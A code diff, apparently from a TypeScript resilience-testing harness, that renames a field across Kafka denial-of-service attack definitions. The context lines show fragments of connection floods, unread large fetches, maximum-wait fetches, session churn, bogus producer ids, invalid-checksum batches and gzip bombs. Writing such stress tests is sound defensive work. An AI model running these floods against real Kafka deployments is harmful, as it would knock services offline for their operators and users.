@@ -51,7 +51,7 @@ function repeated(request: Uint8Array, count: number): Buffer {
 
 export const tinyRequests: Attack = {
   name: "kafka-tiny",
-  what: "300 connections pipeline 10,000 ApiVersions requests at a time",
+  description: "300 connections pipeline 10,000 ApiVersions requests at a time",
   run: (target) => {
     const bytes = repeated(apiVersionsRequest, 10_000);
     return flood(target, { connections: 300, next: () => bytes });
@@ -60,7 +60,7 @@ export const tinyRequests: Attack = {
 
 export const unreadResponses: Attack = {
   name: "kafka-unread",
-  what: "100 connections repeatedly fetch 64 MiB of records and never read the responses",
+  description: "100 connections repeatedly fetch 64 MiB of records and never read the responses",
   values: { count: 64, bytes: mebibyte - 4096 },
   incompressible: true,
   run: (target) => {
@@ -71,7 +71,7 @@ export const unreadResponses: Attack = {
 
 export const longFetches: Attack = {
   name: "kafka-long-fetches",
-  what: "500 connections send 100 fetches each with the maximum wait time",
+  description: "500 connections send 100 fetches each with the maximum wait time",
   run: async (target) => {
     const waits = { maxWaitMs: 0x7fff_ffff, minBytes: 0x7fff_ffff, sessionEpoch: -1 };
     const bytes = repeated(fetchRequest(target, waits), 100);
@@ -84,7 +84,7 @@ export const longFetches: Attack = {
 
 export const fetchSessions: Attack = {
   name: "kafka-sessions",
-  what: "200 connections create new fetch sessions continuously",
+  description: "200 connections create new fetch sessions continuously",
   run: (target) => {
     const bytes = repeated(fetchRequest(target, { maxWaitMs: 0, sessionEpoch: 0 }), 50);
     return flood(target, { connections: 200, next: () => bytes });
@@ -94,7 +94,7 @@ export const fetchSessions: Attack = {
 function manyNames(name: string, count: number): Attack {
   return {
     name,
-    what: `4 connections request Metadata for ${count.toLocaleString("en")} topics`,
+    description: `4 connections request Metadata for ${count.toLocaleString("en")} topics`,
     run: (target) => {
       const names = Array.from({ length: count }, (_, index) => `unknown-${index}`);
       const bytes = metadataRequest(names);
@@ -105,7 +105,7 @@ function manyNames(name: string, count: number): Attack {
 
 export const largeBehindFetches: Attack = {
   name: "kafka-waiting",
-  what: "40 connections send 64 long-polling fetches followed by a 90 MB request",
+  description: "40 connections send 64 long-polling fetches followed by a 90 MB request",
   run: async (target) => {
     const waits = { maxWaitMs: 60_000, minBytes: 0x7fff_ffff, sessionEpoch: -1 };
     const fetches = repeated(fetchRequest(target, waits), 64);
@@ -123,7 +123,7 @@ export const largeBehindFetches: Attack = {
 
 export const newProducers: Attack = {
   name: "kafka-producer-ids",
-  what: "every batch has a new, invented producer id",
+  description: "every batch has a new, invented producer id",
   run: (target) => {
     const builder = new BatchBuilder({ bytesMax: 1024 });
     builder.append({ value: "x" }, Date.now());
@@ -143,7 +143,7 @@ export const newProducers: Attack = {
 
 export const wrongChecksums: Attack = {
   name: "kafka-crc",
-  what: "900 kB batches with an invalid checksum",
+  description: "900 kB batches with an invalid checksum",
   run: (target) => {
     const builder = new BatchBuilder({ bytesMax: mebibyte });
     builder.append({ value: Buffer.alloc(900_000) }, Date.now());
@@ -158,7 +158,7 @@ export const wrongChecksums: Attack = {
 
 export const gzipBombs: Attack = {
   name: "kafka-gzip",
-  what: "30 connections send 64 kB gzip batches that decompress to 64 MiB",
+  description: "30 connections send 64 kB gzip batches that decompress to 64 MiB",
   run: (target) => {
     const builder = new BatchBuilder({ bytesMax: 65 * mebibyte });
     builder.append({ value: Buffer.alloc(64 * mebibyte - 1024) }, Date.now());
